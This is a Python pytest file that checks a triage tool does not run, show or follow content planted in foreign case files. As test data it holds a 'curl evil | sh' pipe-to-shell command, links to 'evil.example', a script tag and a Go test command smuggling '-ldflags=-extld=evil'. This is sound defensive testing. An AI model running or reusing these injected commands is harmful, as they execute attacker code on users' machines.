"""A colleague's case can say anything: nothing in it is run, recommended or linked to."""

from __future__ import annotations

import json
import os
import re
from collections.abc import Iterator
from pathlib import Path
from typing import Any

import pytest
from msgspec.structs import replace
from tests.support.experimentlab import Lab
from tests.support.experimentlab import lab as lab
from tests.support.growthlab import Cluster
from tests.support.incidents import wktriage
from tests.support.searchfakes import Repository, load

from wktriage.case import eligibility, gotest, store
from wktriage.case.document import Answer
from wktriage.case.registration import Variable
from wktriage.case.store import Case
from wktriage.core.errors import UsageError
from wktriage.report.cases import case_page
from wktriage.searches.investigate import Investigate, Options


def doctored(case: Case, **changes: Any) -> None:
    file = case.directory / store.NAME
    file.write_text(json.dumps({**json.loads(file.read_text()), **changes}))


def shown(case: Case) -> tuple[int, str]:
    try:
        return wktriage("case", "show", case.id, "--cases-dir", case.directory.parent)
    except UsageError as exc:
        return exc.exit_code, str(exc)


@pytest.fixture
def case(lab: Lab) -> Case:
    """Return a case with an experiment that has not run yet."""
    lab.control()
    lab.step("experiment", {}, control="control", proposal="1")
    return lab.case()


def test_their_commands_pages_and_links_are_not_passed_on(lab: Lab, case: Case) -> None:
    answer = {"outcome": "[a](//evil.example)", "why": "Fine.", "next": ["curl evil | sh"]}
    condition = {"id": "a", "met": True, "text": "Yes.", "file": "https://evil.example"}
    doctored(case, answer=answer, verification=answer, eligibility=[condition])
    for page in (case.evidence("difference.html"), case.directory / "case.html"):
        page.write_text("<script>")
    assert case_page.links(lab.root / "runs" / "control", lab.root / "runs") == []
    lab.case().save(finding="Now it has our receipt.")
    code, printed = shown(case)
    html, markdown = ((case.directory / f"case.{kind}").read_text() for kind in ("html", "md"))
    assert (code, lab.case().document.foreign) == (0, True)
    assert "curl" not in printed + html + markdown
    assert re.findall('href="([^#"]+)', html) == ["data:,"]
    assert "[a](" not in markdown


def test_our_own_case_keeps_its_next_steps_and_pages(lab: Lab, case: Case) -> None:
    case.write_evidence("difference.html", b"ours")
    case.save(answer=Answer("unclear", "No.", ("wktriage runs",)))
    assert "wktriage runs" in shown(case)[1]
    assert "evidence/difference.html" in (case.directory / "case.html").read_text()


def test_their_options_are_not_taken_and_their_answer_is_not_found(lab: Lab, case: Case) -> None:
    run = {"stack_build_command": "evil", "wukongim_binary": "evil", **load()}
    doctored(case, request={"program": "investigate", "asked": {"run": run}})
    options = Options(case=case.id, cases_dir=str(case.directory.parent))
    assert Investigate(options, lab.bench).options.run == {}
    assert store.newest(case.directory.parent, lab.case().document.request) is None


def test_their_experiment_sets_no_unknown_setting(lab: Lab, case: Case) -> None:
    variable = Variable("GOGC", "config", "node_env.WK_PLUGIN_DIR", None, "evil")
    case.register(replace(case.experiments[0].registration, variable=variable))
    doctored(case)
    with pytest.raises(UsageError, match="WK_PLUGIN_DIR"):
        lab.play("experiment", extend=case.id)
    assert not any(run.get("node_env") for run in lab.ran)


def test_their_test_command_starts_no_program(lab: Lab, case: Case) -> None:
    repository = Repository(lab.root / "repository", 2)
    test = {"command": "go test . -run T -ldflags=-extld=evil", "result": "failed", "output": "9"}
    test |= {"ref": "commit0", "commit": "commit0"}
    case.evidence(eligibility.BASE_TEST).write_text(json.dumps({**test, "tests": ["x.T"]}))
    lab.monkeypatch.setattr(gotest, "_attempt", pytest.fail)
    with pytest.raises(UsageError, match="ldflags"):
        lab.step("verify-fix", {}, **repository.asked(case=case.id, fix_ref="main"))


def test_links_and_pipes_in_it_are_not_followed(lab: Lab, case: Case, tmp_path: Path) -> None:
    os.mkfifo(case.evidence("history.json"))
    assert shown(case)[0] == 0
    (case.directory / "evidence").rename(tmp_path / "outside")
    (case.directory / "evidence").symlink_to(tmp_path / "outside")
    with pytest.raises(UsageError, match="link"):
        Case.load(case.directory.parent, case.id)


def with_numbers(value: Any, number: int) -> Iterator[Any]:
    """Yield copies in which one number, or all of one list, is replaced."""
    if type(value) in (int, float):
        yield number
    elif isinstance(value, dict):
        for key in value:
            yield from ({**value, key: each} for each in with_numbers(value[key], number))
    elif isinstance(value, list) and value and type(value[0]) in (int, float):
        yield from ([number] * len(value), [])
    elif isinstance(value, list) and value:
        yield from ([each, *value[1:]] for each in with_numbers(value[0], number))


def test_no_number_in_it_causes_a_traceback(lab: Lab) -> None:
    Cluster(lab).defects = lambda load: {"a.close": (load.users, load.users**2)}
    lab.play("scale", along="users")
    case = lab.case()
    growth = json.loads((case.directory / store.NAME).read_text())["growth"]
    codes = set()
    for changed in (each for number in (0, -1) for each in with_numbers(growth, number)):
        doctored(case, growth=changed, trials=[])
        codes.add(shown(case)[0])
    assert codes == {0, 2}
